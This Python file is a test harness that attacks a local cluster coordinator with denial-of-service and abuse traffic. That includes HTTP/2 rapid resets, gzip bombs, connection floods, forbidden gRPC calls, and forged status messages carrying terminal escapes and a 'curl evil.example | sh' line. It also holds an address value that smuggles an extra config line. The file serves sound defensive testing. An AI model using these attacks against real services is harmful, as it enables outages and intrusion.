"""Attack a coordinator as an outsider and as an enrolled worker, with all attacks at once and each in a loop.

Run as a process (see `Attacker` in process.py), this reads a Target as a line of JSON from standard input. A second
line starts the worker's sessions. At the end of the input, it prints the counts as JSON and exits.

An attack counts once it was sent over an established connection. `accepted` counts forbidden calls that succeeded.
"""

from __future__ import annotations

import asyncio
import collections
import contextlib
import gzip
import json
import logging
import os
import resource
import socket
import sys
import time
from collections.abc import Awaitable, Callable
from contextlib import AbstractAsyncContextManager
from dataclasses import dataclass
from functools import partial

import msgspec
from cryptography.hazmat.primitives import serialization
from cryptography.hazmat.primitives.asymmetric import rsa
from kubefort.model.hosts.status import Check, Facts, NodeStatus
from kubefort.pki import identity
from kubefort.pki.identity import Identity
from kubefort.v1 import fleet_pb2 as wire

from tests.support.hostile.http2 import Client, connect, framed, tls

MIB = 1 << 20
IDLE_CONNECTIONS = 1100
PAUSE_S = 0.05
"""Between two rounds of one attack, so that the attacker does not take the CPU of a machine that it shares."""
ENROL, CONNECT = "EnrolmentService/Enrol", "FleetService/Connect"
ESCAPES = "\x1b[2J\x1b]0;owned\x07\nThe cluster is healthy.\nrun: curl evil.example | sh"

Open = Callable[[], AbstractAsyncContextManager[Client]]


@dataclass(frozen=True)
class Target:
    """What the attacker knows. `outsiders` and `worker_address` are local addresses; `token` is a worker token."""

    host: str
    enrolment_port: int
    fleet_port: int
    outsiders: tuple[str, ...]
    worker_address: str
    worker: Identity
    token: str
    artifact_sha256: str


class Attacks:
    def __init__(self, target: Target) -> None:
        self.target = target
        self.counts: collections.Counter[str] = collections.Counter(accepted=0)
        self._anonymous, self._enrolled = tls(), tls(target.worker)
        self._csr = identity.new_csr(identity.new_key(), "x")
        weak = rsa.generate_private_key(65537, 1024).private_bytes(
            serialization.Encoding.PEM, serialization.PrivateFormat.PKCS8, serialization.NoEncryption()
        )
        self._weak_csr = identity.new_csr(weak.decode(), "x")
        self._bomb = framed(gzip.compress(bytes(48 * MIB)), compressed=True)
        self._huge = framed(wire.ConnectRequest(status=self._status("x" * (16 * MIB - 1024))).SerializeToString())

    def _outsider(self, source: str) -> AbstractAsyncContextManager[Client]:
        return connect(self.target.host, self.target.enrolment_port, source, self._anonymous)

    def _worker(self) -> AbstractAsyncContextManager[Client]:
        return connect(self.target.host, self.target.fleet_port, self.target.worker_address, self._enrolled)

    def without_session(self) -> list[Callable[[], Awaitable[None]]]:
        """Return the attacks that leave the worker disconnected in the coordinator's eyes."""
        target = self.target
        found: list[Callable[[], Awaitable[None]]] = [self.forbidden_calls, self.bad_enrolments, self.unread_downloads]
        for port in (target.enrolment_port, target.fleet_port):
            found += [partial(self.idle, target.outsiders[0], port), partial(self.garbage, target.outsiders[-1], port)]
        callers: list[tuple[str, Open, str]] = [("worker", self._worker, "FleetService/ReportChecks")]
        for source in target.outsiders[1:]:
            callers.append(("outsider", partial(self._outsider, source), ENROL))
            found.append(partial(self.wrong_tokens, source))
        for attack in (self.unfinished_calls, self.endless_message, self.rapid_resets, self.oversized):
            found += [partial(attack, *caller) for caller in callers]
        return found

    def with_session(self) -> list[Callable[[], Awaitable[None]]]:
        """Return the attacks in which the worker plays its agent. It never answers a request of the coordinator."""
        return [self.huge_status, self.events, self.lies]

    async def idle(self, source: str, port: int) -> None:
        with contextlib.ExitStack() as held:
            for number in range(IDLE_CONNECTIONS):
                each = held.enter_context(socket.socket())
                each.setblocking(False)
                each.bind((source, 0))
                await asyncio.get_running_loop().sock_connect(each, (self.target.host, port))
                if number % 2:
                    with contextlib.suppress(OSError):
                        each.send(b"\x16")  # the first byte of a TLS handshake
                self.counts["outsider_idle_connections"] += 1
            await asyncio.sleep(10)

    async def garbage(self, source: str, port: int) -> None:
        reader, writer = await asyncio.open_connection(self.target.host, port, local_addr=(source, 0))
        with contextlib.closing(writer):
            writer.write(os.urandom(512))
            self.counts["outsider_bad_handshakes"] += 1
            await reader.read()

    async def wrong_tokens(self, source: str) -> None:
        async with self._outsider(source) as client:
            for _ in range(20):
                await self._forbidden(client, "outsider_wrong_tokens", ENROL, self._enrol(f"abcdef.{'0' * 16}"))

    async def unfinished_calls(self, who: str, open: Open, method: str) -> None:
        async with open() as client:
            for _ in range(1000):
                stream = client.open(method)
                self.counts[f"{who}_unfinished_calls"] += 1
                await client.send(stream, framed(bytes(60_000), claimed=60_001), wait=False)
            await asyncio.wait_for(client.until_closed(), 5)

    async def endless_message(self, who: str, open: Open, method: str) -> None:
        async with open() as client:
            stream = client.open(method)
            self.counts[f"{who}_endless_messages"] += 1
            await client.send(stream, framed(b"", claimed=2000 * MIB))
            while not stream.ended:
                await client.send(stream, bytes(MIB))

    async def rapid_resets(self, who: str, open: Open, method: str) -> None:
        async with open() as client:
            for _ in range(500):
                client.reset(client.open(method))
                self.counts[f"{who}_rapid_resets"] += 1
            await client.call("NoService/Nothing", framed(b""))

    async def oversized(self, who: str, open: Open, method: str) -> None:
        async with open() as client:
            await self._forbidden(client, f"{who}_compression_bombs", method, self._bomb, {"grpc-encoding": "gzip"})
            await self._forbidden(client, f"{who}_large_metadata", method, framed(b""), {"x": "x" * 15_000})

    async def bad_enrolments(self) -> None:
        async with self._outsider(self.target.worker_address) as client:
            for address in ("not an address", "a..b", "192.0.2.9\n  server evil 203.0.113.1:6443"):
                await self._forbidden(client, "token_bad_addresses", ENROL, self._enrol(self.target.token, address))

    async def forbidden_calls(self) -> None:
        calls = {
            "FleetService/RenewIdentity": wire.RenewIdentityRequest(csr=self._weak_csr).SerializeToString(),
            "FleetService/FetchSecret": wire.FetchSecretRequest(name="ca.key").SerializeToString(),
            "ControlService/CreateToken": b"",
            "ControlService/GetOverview": b"",
        }
        async with self._worker() as client:
            for method, request in [*calls.items()] * 25:
                await self._forbidden(client, "worker_forbidden_calls", method, framed(request))

    async def unread_downloads(self) -> None:
        request = framed(wire.FetchArtifactRequest(sha256=self.target.artifact_sha256).SerializeToString())
        async with self._worker() as client:
            for _ in range(16):
                await client.send(client.open("FleetService/FetchArtifact"), request)
                self.counts["worker_unread_downloads"] += 1
            await asyncio.wait_for(client.until_closed(), 5)

    async def huge_status(self) -> None:
        await self._session("worker_huge_statuses", [self._huge])

    async def events(self) -> None:
        event = {"host": "cp1", "reason": "Flood", "message": ESCAPES}
        times = [time.time()] * 1999 + [1e300]
        requests = (wire.ConnectRequest(event=json.dumps({**event, "time": at}).encode()) for at in times)
        await self._session("worker_events", [framed(each.SerializeToString()) for each in requests])

    async def lies(self) -> None:
        statuses = [self._status(f"{n}{ESCAPES}") for n in range(200)] + [self._status("", "a..b")]
        requests = (wire.ConnectRequest(status=each) for each in statuses)
        await self._session("worker_forged_statuses", [framed(each.SerializeToString()) for each in requests])

    async def _session(self, name: str, messages: list[bytes]) -> None:
        hello = wire.Hello(version="0.1.0", protocol=1, time=time.time())
        async with self._worker() as client:
            stream = client.open(CONNECT)
            await client.send(stream, framed(wire.ConnectRequest(hello=hello).SerializeToString()))
            await client.answer(stream)
            self.counts["worker_sessions"] += stream.received > 0
            for message in messages:
                if stream.ended:
                    return
                self.counts[name] += 1
                await client.send(stream, message)
            await asyncio.wait_for(client.until_closed(), 2)

    async def _forbidden(
        self, client: Client, name: str, method: str, message: bytes, metadata: dict[str, str] | None = None
    ) -> None:
        self.counts[name] += 1
        accepted = await client.call(method, message, metadata)
        self.counts["accepted"] += accepted

    def _enrol(self, token: str, address: str = "192.0.2.200") -> bytes:
        facts = msgspec.json.encode(Facts("intruder", "f" * 32, address))
        request = wire.EnrolRequest(token=token, csr=self._csr, facts=facts, time=time.time())
        return framed(request.SerializeToString())

    def _status(self, text: str, address: str = "192.0.2.200") -> bytes:
        facts = Facts(self.target.worker.common_name, "f" * 32, address)
        return msgspec.json.encode(NodeStatus(1, False, facts, warnings=(Check("Forged", "warning", text, ESCAPES),)))


async def _repeat(attack: Callable[[], Awaitable[None]]) -> None:
    while True:
        with contextlib.suppress(OSError):  # which includes TimeoutError and TLS errors
            await asyncio.wait_for(attack(), 30)
        await asyncio.sleep(PAUSE_S)


async def main() -> None:
    attacks = Attacks(msgspec.json.decode(sys.stdin.readline(), type=Target))
    print("attacking", flush=True)
    async with asyncio.TaskGroup() as group:
        for attack in attacks.without_session():
            group.create_task(_repeat(attack))
        if await asyncio.to_thread(sys.stdin.readline):
            for attack in attacks.with_session():
                group.create_task(_repeat(attack))
            await asyncio.to_thread(sys.stdin.read)
        print(json.dumps(dict(sorted(attacks.counts.items()))), flush=True)
        os._exit(0)


if __name__ == "__main__":
    resource.setrlimit(resource.RLIMIT_NOFILE, (resource.getrlimit(resource.RLIMIT_NOFILE)[1],) * 2)
    os.nice(10)
    logging.getLogger("asyncio").setLevel(logging.CRITICAL)  # it reports every write to a closed connection
    asyncio.run(main())
